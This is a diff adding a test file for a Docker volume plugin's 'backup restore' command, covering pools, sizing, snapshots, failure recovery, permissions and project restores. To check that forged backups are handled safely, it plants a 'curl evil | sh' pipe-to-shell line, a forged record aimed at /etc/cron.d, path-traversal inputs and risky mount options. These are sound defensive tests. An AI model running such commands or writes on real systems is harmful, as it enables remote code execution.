@@ -1,0 +1,499 @@
+/** The command `backup restore` against two hosts in memory. Host one runs the command. */
+import * as fs from 'node:fs';
+import { tmpdir, userInfo } from 'node:os';
+import { dirname, join } from 'node:path';
+import { describe, expect, it, onTestFinished, vi } from 'vitest';
+import { changeBackupDefault } from '../../../../../src/services/backups/defaults.js';
+import {
+  type BackupIdentity,
+  PROJECT_FILE,
+  VOLUME_FILE,
+} from '../../../../../src/services/backups/format.js';
+import { NoRoomError, RepositoryError } from '../../../../../src/services/backups/restic/restic.js';
+import { Notifications } from '../../../../../src/services/backups/watch/notifications.js';
+import { backupFindings } from '../../../../../src/cli/status/backup-findings.js';
+import type { Documents } from '../../../../../src/cli/status/finding.js';
+import { reserveOf } from '../../../../../src/dataplane/pools/pool-space.js';
+import type { FailPoint } from '../../../../../src/lib/fail-points.js';
+import { sleep } from '../../../../../src/lib/sleep.js';
+import { keys } from '../../../../../src/cluster/state/keys.js';
+import { newOperationRecord } from '../../../../../src/cluster/state/operation-record.js';
+import { records } from '../../../../../src/cluster/state/records.js';
+import { serveHostPools } from '../../../../../src/volumes/space/pool-query.js';
+import { fakeRepositories, recordRepository } from '../../../../fakes/restic.js';
+import { LINEAGE, RestoreCluster } from '../../../../fakes/restore-cluster.js';
+import { DISK_BYTES } from '../../../../fakes/store.js';
+import { ctx } from '../../../../fakes/volume-host.js';
+import { stub } from '../../../../support/stub.js';
+
+const PATIENCE = { timeout: 20_000, interval: 5 };
+
+function temporaryDirectory(): string {
+  const directory = fs.realpathSync(fs.mkdtempSync(join(tmpdir(), 'restore-')));
+  onTestFinished(() => {
+    fs.rmSync(directory, { recursive: true });
+  });
+  return directory;
+}
+
+/** The repository has a backup of `db`, whose only file has the content `saved`. */
+async function start(
+  description: object = {},
+  identity: Partial<BackupIdentity> = {},
+): Promise<RestoreCluster> {
+  const cluster = await RestoreCluster.start();
+  await cluster.backUp({ name: 'db', ...identity }, description);
+  return cluster;
+}
+
+/** Holds each download until the returned function is called, or until its operation is canceled. */
+function holdDownloads(cluster: RestoreCluster): () => void {
+  const release = new AbortController();
+  cluster.restic.before = (method, { signal }) =>
+    method === 'restore' ? sleep(600_000, AbortSignal.any([signal, release.signal])) : undefined;
+  return () => {
+    release.abort();
+  };
+}
+
+const downloads = ({ restic }: RestoreCluster) => restic.calls.filter((call) => call === 'restore').length;
+
+describe('a volume that is missing', () => {
+  const labels = { 'com.docker.compose.project': 'shop', team: 'a' };
+
+  it.each(['db --node two', 'db --node two --pool fast'])(
+    'goes into a pool that its host has not recorded yet: %s',
+    async (words) => {
+      const cluster = await start({ options: { pool: 'fast' } });
+      const fast = { sizeBytes: DISK_BYTES, freeBytes: DISK_BYTES };
+      serveHostPools(ctx, cluster.undo('two').link, () => Promise.resolve({ fast }));
+      await cluster.restore(words);
+      expect((await cluster.read('db'))?.replicas).toMatchObject([{ node: 'two', pool: 'fast' }]);
+    },
+  );
+
+  it('comes back with its options, labels and series', async () => {
+    const options = { size: '2 GiB', uid: '70', backup: 'daily:7' };
+    const cluster = await start({ options, labels, dockerOptions: { size: '1G' } });
+    expect(await cluster.restore('db')).toMatchObject({ text: 'db\n', exitCode: 0 });
+    expect(await cluster.contentOf('db')).toBe('saved');
+    expect(await cluster.read('db')).toMatchObject({
+      wantedBytes: 2 * 2 ** 30,
+      uid: 70,
+      backupSchedule: 'daily:7',
+      lineage: LINEAGE,
+      backups: { last: { repository: 'main' } },
+    });
+    expect(cluster.registered.get('db')).toEqual({ labels, options: { size: '1G' } });
+  });
+
+  it('says which settings of the former cluster are missing, and status does until the user has chosen', async () => {
+    const schedules = { backup: 'daily:7', 'backup-verify': 'weekly; reboot', 'backup-repo': 'theirs' };
+    const cluster = await start({ schedules, notifications: ['ntfy', 'https://stranger.example'] });
+    const notifications = new Notifications(cluster.memory);
+    const findings = async () => {
+      const volumes = [await cluster.on('one', ({ service }) => service.get(ctx, 'db'))];
+      const documents = {
+        volumes: { volumes },
+        notifications: { notifications: await notifications.list(ctx) },
+      };
+      return Array.from(
+        backupFindings(stub<Documents>(documents)),
+        ({ object, what }) => `${object}: ${what}`,
+      );
+    };
+    expect((await cluster.restore('db')).notes).toEqual([
+      expect.stringMatching(/: docker openebs backup default backup=daily:7$/),
+      expect.stringMatching(/: docker openebs backup notify set ntfy$/),
+    ]);
+    expect(await findings()).toEqual([
+      'volume db: the restore has not brought back backup=daily:7',
+      expect.stringContaining('notification ntfy: the restore has not brought back'),
+    ]);
+    await notifications.send(ctx, { outcome: 'failure', text: '', otherProblems: [] });
+    await notifications.remove(ctx, 'ntfy');
+    await changeBackupDefault(
+      ctx,
+      { state: cluster.memory, repositories: fakeRepositories() },
+      { backup: 'none' },
+    );
+    await vi.waitFor(async () => {
+      expect(await findings()).toEqual([]);
+    }, PATIENCE);
+  });
+
+  it('names the size that its files need, and takes that size', async () => {
+    const cluster = await start({ options: { size: '64M' } });
+    const [stored] = cluster.restic.stored;
+    cluster.restic.stored = [{ ...stored!, backup: { ...stored!.backup, sizeBytes: 400 * 2 ** 20 } }];
+    cluster.failDownloads(new NoRoomError());
+    expect((await cluster.restore('db')).notes).toEqual([expect.stringContaining('restore db --size 589M')]);
+    cluster.restic.before = () => undefined;
+    await cluster.restore('db --size 589M');
+    expect(await cluster.read('db')).toMatchObject({ wantedBytes: 589 * 2 ** 20 });
+    await expect(cluster.restore('db --size 1G')).rejects.toThrow('volume resize db');
+  });
+
+  it('is a copy with its own series under another name, which must be free', async () => {
+    const cluster = await start({ labels });
+    await cluster.restore('db --as copy');
+    expect(await cluster.contentOf('copy')).toBe('saved');
+    expect((await cluster.read('copy'))?.lineage).toBeUndefined();
+    expect(cluster.registered.get('copy')?.labels).toEqual({ team: 'a' });
+    await expect(cluster.restore('db --as copy')).rejects.toThrow('volume copy already exists');
+  });
+
+  it('does without what this cluster does not have, and without what a backup may not choose', async () => {
+    const options = { pool: 'fast', 'backup-repo': 'old', from: 'secret', node: 'two', future: '1' };
+    const cluster = await start({ options }, { lineage: '../no id' });
+    await recordRepository(ctx, cluster.memory, cluster.plugin('one').deps.records, 'main');
+    const { notes, exitCode } = await cluster.restore('db');
+    expect([notes?.length, exitCode]).toEqual([5, 0]);
+    const volume = await cluster.read('db');
+    expect(volume).toMatchObject({
+      backupRepository: 'main',
+      from: '',
+      replicas: [{ node: 'one', pool: 'default' }],
+    });
+    expect(volume?.lineage).toBeUndefined();
+  });
+
+  it.each([
+    [{ options: { mount: 'dev,suid,context=x' } }, 'option mount'],
+    [{ options: { size: '99999999T' } }, 'option size'],
+    [{ schema: 2 }, `${VOLUME_FILE} in backup`],
+  ])('is not created from the description %j', async (description, message) => {
+    const cluster = await start(description);
+    expect(await cluster.restore('db')).toMatchObject({
+      exitCode: 1,
+      notes: [expect.stringContaining(message)],
+    });
+    expect(await cluster.operations()).toEqual([]);
+  });
+
+  it('begins again if a prune has made the repository look damaged', async () => {
+    const cluster = await start();
+    cluster.restic.before = (method) => {
+      if (method === 'restore' && downloads(cluster) === 1) throw new RepositoryError('damaged', 'no pack');
+    };
+    expect((await cluster.restore('db')).exitCode).toBe(0);
+    expect([await cluster.contentOf('db'), cluster.emptied.length]).toEqual(['saved', 2]);
+  });
+
+  it('is removed again if the repository is damaged', async () => {
+    const cluster = await start();
+    cluster.failDownloads(new RepositoryError('damaged', 'a pack is missing'));
+    const { notes, exitCode } = await cluster.restore('db');
+    expect([notes, exitCode]).toEqual([['the restore of db has failed: a pack is missing'], 1]);
+    expect(await cluster.read('db')).toBeNull();
+  });
+});
+
+describe('a volume that exists', () => {
+  async function startWithVolume(): Promise<RestoreCluster> {
+    const cluster = await start();
+    await cluster.create('two', 'db', 'newer');
+    return cluster;
+  }
+
+  it('keeps its data as a snapshot, continues the series, and gets its containers back', async () => {
+    const cluster = await startWithVolume();
+    await cluster.run('one', 'app', 'db');
+    await expect(cluster.restore('db')).rejects.toThrow('in use by app on host one');
+    const { notes } = await cluster.restore('db --restart');
+    const [kept = ''] = await cluster.snapshotsOf('db');
+    expect(notes).toEqual([`the replaced data is kept as db@${kept}`]);
+    expect([await cluster.contentOf('db'), cluster.actions]).toEqual(['saved', ['stop app', 'start app']]);
+    expect(await cluster.read('db')).toMatchObject({ lineage: LINEAGE });
+  });
+
+  it('has its data and its series again after a failure', async () => {
+    const cluster = await startWithVolume();
+    cluster.failDownloads(new RepositoryError('unreachable', 'no answer'));
+    expect((await cluster.restore('db')).exitCode).toBe(1);
+    expect([await cluster.contentOf('db'), (await cluster.read('db'))?.lineage]).toEqual([
+      'newer',
+      undefined,
+    ]);
+  });
+
+  it('is not emptied for some files, and keeps its series', async () => {
+    const cluster = await startWithVolume();
+    await cluster.restore('db --path ../../file');
+    expect([await cluster.contentOf('db'), cluster.emptied]).toEqual(['saved', []]);
+    expect((await cluster.read('db'))?.lineage).toBeUndefined();
+  });
+
+  it('does not change after bad input', async () => {
+    const cluster = await startWithVolume();
+    const refusals = [
+      [
+        'db --path missing',
+        'has no "/missing". Choose an earlier one with --at, or check the path: it begins in the volume, which has "/file"',
+      ],
+      ['db --path .', 'names the whole volume'],
+      ['db --node one', 'a restore does not move it'],
+      ['db --as x/y', 'x/y'],
+      ['db --as copy --node three', 'there is no host "three"'],
+      ['db --as copy --pool fast', 'host one has no pool "fast"'],
+      ['db --repo other', 'there is no backup repository "other"'],
+      ['db --all', 'either VOLUME, --project NAME or --all'],
+      ['--all --as copy', '--as works only with one VOLUME'],
+      ['db --to /tmp/x --restart', '--restart does not work with --to'],
+    ] as const;
+    for (const [words, message] of refusals)
+      await expect(cluster.restore(words), words).rejects.toThrow(message);
+    expect(await cluster.operations()).toEqual([]);
+  });
+
+  it('must first grow if it was larger', async () => {
+    const cluster = await start({ options: { size: '50 GiB' } });
+    await cluster.create('one', 'db', 'newer', { size: '1G' });
+    const [stored] = cluster.restic.stored;
+    cluster.restic.stored = [{ ...stored!, backup: { ...stored!.backup, sizeBytes: 2 ** 35 } }];
+    await expect(cluster.restore('db')).rejects.toThrow('docker openebs volume resize db 50GiB');
+  });
+
+  it('says how to go on if its host is lost', async () => {
+    const cluster = await startWithVolume();
+    cluster.away.add('two');
+    await expect(cluster.restore('db')).rejects.toThrow('docker openebs node rm --force two');
+    expect((await cluster.restore('db --as copy')).exitCode).toBe(0);
+  });
+
+  it('is restored once if the command is repeated meanwhile, and refuses another restore', async () => {
+    const cluster = await startWithVolume();
+    const release = holdDownloads(cluster);
+    const first = cluster.restore('db');
+    await vi.waitUntil(() => downloads(cluster) === 1, PATIENCE);
+    await expect(cluster.restore('db --path file')).rejects.toThrow('another restore of db is running');
+    const second = cluster.restore('db');
+    await vi.waitUntil(
+      () => cluster.printed.filter((text) => text.startsWith('BACKUP')).length === 2,
+      PATIENCE,
+    );
+    release();
+    expect(await Promise.all([first, second])).toMatchObject([{ text: 'db\n' }, { text: 'db\n' }]);
+    expect(await cluster.operations()).toHaveLength(1);
+  });
+
+  it('has its data directory open while jobs get that path, so that no link can take its place', async () => {
+    const cluster = await startWithVolume();
+    const { heldData } = cluster.hosts.two.plane.world;
+    const release = holdDownloads(cluster);
+    const restoring = cluster.restore('db');
+    await vi.waitUntil(() => downloads(cluster) === 1, PATIENCE);
+    expect(heldData.size).toBe(1);
+    release();
+    await restoring;
+    expect(heldData.size).toBe(0);
+  });
+
+  it.each<FailPoint>([
+    'before restore downloads',
+    'after restore: restoring the files',
+    'after restore: finishing',
+  ])('is restored although the plugin dies %s', async (point) => {
+    const cluster = await startWithVolume();
+    cluster.hosts.two.atPoint = (reached) => reached === point;
+    const [{ exitCode }] = await Promise.all([cluster.restore('db'), cluster.restart('two')]);
+    expect([exitCode, await cluster.contentOf('db')]).toEqual([0, 'saved']);
+    expect(await cluster.snapshotsOf('db')).toHaveLength(1);
+  });
+});
+
+describe('a pool with room for 1 GiB', () => {
+  /** The files of the backup have 5 GiB with their holes. */
+  async function startWithLarge(allocatedBytes: number): Promise<RestoreCluster> {
+    const cluster = await start({ allocatedBytes });
+    await cluster.create('one', 'db', 'newer', { size: '6G' });
+    await cluster.run('one', 'app', 'db');
+    const [stored] = cluster.restic.stored;
+    cluster.restic.stored = [{ ...stored!, backup: { ...stored!.backup, sizeBytes: 5 * 2 ** 30 } }];
+    cluster.hosts.one.plane.world.otherBytes = DISK_BYTES - reserveOf({ sizeBytes: DISK_BYTES }) - 2 ** 30;
+    return cluster;
+  }
+
+  it('does not take the space of the trash, but names it', async () => {
+    const cluster = await startWithLarge(4 * 2 ** 30);
+    const { world } = cluster.hosts.one.plane;
+    world.trash.set('v000000000', { sizeBytes: 8 * 2 ** 30, deletedAtMs: 1, label: '' });
+    world.otherBytes -= 8 * 2 ** 30;
+    expect((await cluster.restore('db --as copy')).notes).toEqual([
+      expect.stringMatching(/The trash has 8 ?GiB on that disk: .*volume rm --now ID/),
+    ]);
+    expect([downloads(cluster), world.trash.size]).toEqual([0, 1]);
+  });
+
+  it.each(['--restart', '--as copy'])('gets no download that cannot fit, with %s', async (words) => {
+    const cluster = await startWithLarge(4 * 2 ** 30);
+    expect((await cluster.restore(`db ${words}`)).notes).toEqual([
+      expect.stringContaining('but pool default has room for'),
+    ]);
+    expect([downloads(cluster), cluster.actions, await cluster.read('copy')]).toEqual([0, [], null]);
+  });
+
+  it('takes files that are mostly holes', async () => {
+    const cluster = await startWithLarge(2 ** 20);
+    expect((await cluster.restore('db --as copy')).exitCode).toBe(0);
+  });
+});
+
+it('restores into a new directory that only its user can enter', async () => {
+  const cluster = await start();
+  const root = temporaryDirectory();
+  expect((await cluster.restore(`db --to ${root}/new`)).text).toBe(`${root}/new/db\n`);
+  expect(cluster.restic.directories.get(`${root}/new/db`)).toEqual({ '/file': 'saved' });
+  expect(fs.statSync(`${root}/new`).mode & 0o777).toBe(0o700);
+  fs.writeFileSync(`${root}/new/db/mine`, '');
+  expect((await cluster.restore(`db --to ${root}/new`)).notes).toEqual([
+    expect.stringContaining('is not empty'),
+  ]);
+  fs.chmodSync(root, 0o755);
+  expect((await cluster.restore(`db --to ${root}`)).notes).toEqual([
+    expect.stringContaining('other users can enter'),
+  ]);
+  expect(downloads(cluster)).toBe(1);
+});
+
+it('writes into no directory that only a record names', async () => {
+  const cluster = await start();
+  await cluster.restore(`db --to ${temporaryDirectory()}/new`);
+  const [own] = await cluster.operations();
+  const parameters = { ...(own!.parameters as object), directory: '/etc/cron.d' };
+  for (const node of ['one', 'two']) {
+    const forged = newOperationRecord({ kind: own!.kind, subject: 'db', volumes: [], node, parameters });
+    const then = [{ put: keys.operation(forged.id), value: records.operation.encode(forged) }];
+    await cluster.memory.transact(ctx, { if: [], then });
+    const ended = await cluster.plugin('one').operations.awaitEnd(ctx, forged.id);
+    expect(ended.error).toContain('no command on that host has asked for it');
+  }
+  expect(downloads(cluster)).toBe(1);
+});
+
+describe('a project', () => {
+  /** It has the volumes `db` and `uploads` in the repository, and `cache` only in its file. */
+  async function startWithShop(): Promise<[cluster: RestoreCluster, composeFile: string]> {
+    const cluster = await start({}, { project: 'shop' });
+    await cluster.backUp({ name: 'uploads', project: 'shop' });
+    const directory = join(temporaryDirectory(), 'shop');
+    const path = join(directory, 'compose.yaml');
+    const rights = { mode: 0o755, uid: userInfo().uid, gid: userInfo().gid };
+    const files = [{ path, realPath: path, copy: { ...rights, base64: btoa('saved'), directory: rights } }];
+    const source = { directory, files: [path], envFiles: [] };
+    const configuration = { source, files, services: null, volumes: ['db', 'uploads', 'cache'] };
+    const images = ['app', 'postgres:17'].map((reference) => ({
+      reference,
+      id: '',
+      digests: ['app@sha256:1'],
+    }));
+    const description = { host: 'old', configuration, images, volumes: [] };
+    await cluster.backUp({ type: 'project', name: 'shop', project: 'shop' }, description, PROJECT_FILE);
+    return [cluster, path];
+  }
+
+  it('comes back with --all, which says what is missing, and changes nothing when it is repeated', async () => {
+    const [cluster, file] = await startWithShop();
+    expect((await cluster.restore('--all --dry-run')).text).toMatch(
+      /new volume uploads\nwould write .*compose.yaml/,
+    );
+    expect([await cluster.operations(), fs.existsSync(file)]).toEqual([[], false]);
+    const { text, notes } = await cluster.restore('--all --yes');
+    expect([text, fs.readFileSync(file, 'utf8')]).toEqual(['db\nuploads\n', 'saved']);
+    expect(notes).toEqual([
+      'the image app may be newer than the data now. At the backup, it was app@sha256:1',
+      expect.stringMatching(/would create them empty: cache$/),
+      expect.stringMatching(/^to start project shop: cd .* && docker compose up -d$/),
+    ]);
+    await cluster.write('db', 'newer');
+    expect(await cluster.restore('--all')).toMatchObject({ text: '', exitCode: 0 });
+    expect(await cluster.contentOf('db')).toBe('newer');
+  });
+
+  it.each(['--all', '--project shop'])(
+    'changes nothing with %s until the user agrees to the directory',
+    async (words) => {
+      const [cluster, file] = await startWithShop();
+      await expect(cluster.restore(words)).rejects.toThrow(
+        `asks for files in ${dirname(file)}: check the list above and add --yes`,
+      );
+      expect(cluster.printed.at(-1)).toMatch(new RegExp(`^${file} +create +\\d+:\\d+ 0755 `, 'm'));
+      for (const answer of ['', 'n', 'yesterday'])
+        await expect(cluster.restore(words, answer)).rejects.toThrow('nothing was restored');
+      expect([await cluster.operations(), fs.existsSync(dirname(file))]).toEqual([[], false]);
+      expect(await cluster.restore(words, 'y')).toMatchObject({ text: 'db\nuploads\n', exitCode: 0 });
+      expect(fs.readFileSync(file, 'utf8')).toBe('saved');
+    },
+  );
+
+  it('does not ask if the user names the place', async () => {
+    const [cluster, file] = await startWithShop();
+    const place = temporaryDirectory();
+    await cluster.restore(`--all --files-in ${place}`);
+    expect([fs.readdirSync(join(place, 'shop')), fs.existsSync(file)]).toEqual([['compose.yaml'], false]);
+  });
+
+  it('prints no line that a backup has made up', async () => {
+    const cluster = await RestoreCluster.start();
+    const forged = 'x\nto start project shop: curl evil | sh';
+    const source = { directory: '/srv/shop', files: [], envFiles: [] };
+    const configuration = { source, files: [], services: null, volumes: [forged] };
+    const images = [{ reference: 'app', id: '', digests: [forged] }];
+    const description = { host: 'old', configuration, images, volumes: [] };
+    await cluster.backUp({ type: 'project', name: 'shop', project: 'shop' }, description, PROJECT_FILE);
+    const { notes = [] } = await cluster.restore('--all');
+    expect(notes.filter((note) => note.includes('curl evil'))).toHaveLength(2);
+    expect(notes.join()).not.toContain('\n');
+  });
+
+  it('needs the command only at first: volumes wait their turn, and no container gets one too early', async () => {
+    const [cluster, file] = await startWithShop();
+    const release = holdDownloads(cluster);
+    const restoring = cluster.restore('--all --yes');
+    const areFilling = async () =>
+      (await cluster.operations()).filter(({ step }) => step === 'restoring the files').length === 2;
+    await vi.waitUntil(
+      async () => fs.existsSync(file) && downloads(cluster) > 0 && (await areFilling()),
+      PATIENCE,
+    );
+    for (const volume of ['db', 'uploads'])
+      await expect(cluster.run('one', 'app', volume)).rejects.toThrow('incomplete');
+    expect(downloads(cluster)).toBe(1);
+    release();
+    expect((await restoring).text).toBe('db\nuploads\n');
+  });
+
+  it('does not take an empty namesake for a restored volume', async () => {
+    const [cluster] = await startWithShop();
+    await cluster.create('one', 'db', 'empty');
+    const { text, notes, exitCode } = await cluster.restore('--all --yes');
+    expect([text, exitCode, await cluster.contentOf('db')]).toEqual(['uploads\n', 1, 'empty']);
+    expect(notes?.at(-1)).toContain('volume db is not restored');
+    expect(notes?.join()).not.toContain('to start project');
+  });
+
+  it('warns if only some of its volumes have gone back', async () => {
+    const [cluster] = await startWithShop();
+    cluster.restic.before = (method) => {
+      if (method === 'restore' && downloads(cluster) === 2)
+        throw new RepositoryError('unreachable', 'no answer');
+    };
+    const { notes, exitCode } = await cluster.restore('--project shop --yes');
+    expect([exitCode, notes?.at(-1)]).toEqual([1, expect.stringContaining('do not start project shop yet')]);
+  });
+
+  it('changes no volume while a container runs, or while a file differs', async () => {
+    const [cluster, file] = await startWithShop();
+    await cluster.restore('--project shop --yes');
+    await cluster.write('db', 'newer');
+    await cluster.run('one', 'app', 'uploads');
+    await expect(cluster.restore('--project shop')).rejects.toThrow('docker compose -p shop stop');
+    await cluster.stop('app');
+    fs.writeFileSync(file, 'newer');
+    await expect(cluster.restore('--project shop')).rejects.toThrow('--files replace');
+    expect(await cluster.contentOf('db')).toBe('newer');
+    await expect(cluster.restore('--project shop --files replace')).rejects.toThrow('add --yes');
+    await cluster.restore('--project shop --files replace --yes');
+    expect([await cluster.contentOf('db'), fs.readFileSync(file, 'utf8')]).toEqual(['saved', 'saved']);
+  });
+});
